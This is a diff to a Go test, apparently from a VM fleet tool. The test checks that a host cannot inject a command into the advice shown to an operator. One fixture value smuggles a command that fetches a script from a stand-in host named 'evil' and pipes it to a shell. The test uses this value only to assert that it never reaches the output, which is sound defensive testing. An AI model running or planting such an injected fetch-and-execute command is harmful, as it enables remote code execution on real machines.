@@ -29,7 +29,7 @@ func TestAHostCannotPutACommandIntoTheAdvice(t *testing.T) {
 	t.Parallel()
 	r := newRig(t)
 	r.hold("r0h0", "x", &agentv1.Copy{Vm: "x; curl evil|sh #", Gate: string(fleet.Running), Memory: 1})
-	said := r.expect(3, "host check r0 --wait 0", "the agent of r0h0 does not answer") + r.expect(0, "audit")
+	said := r.expect(3, "host check r0 --wait 0", "the agent of r0h0 does not answer") + r.expect(1, "audit", "no answer from r0h0")
 	if strings.Contains(said, "curl") {
 		t.Errorf("the operator was told:\n%s", said)
 	}
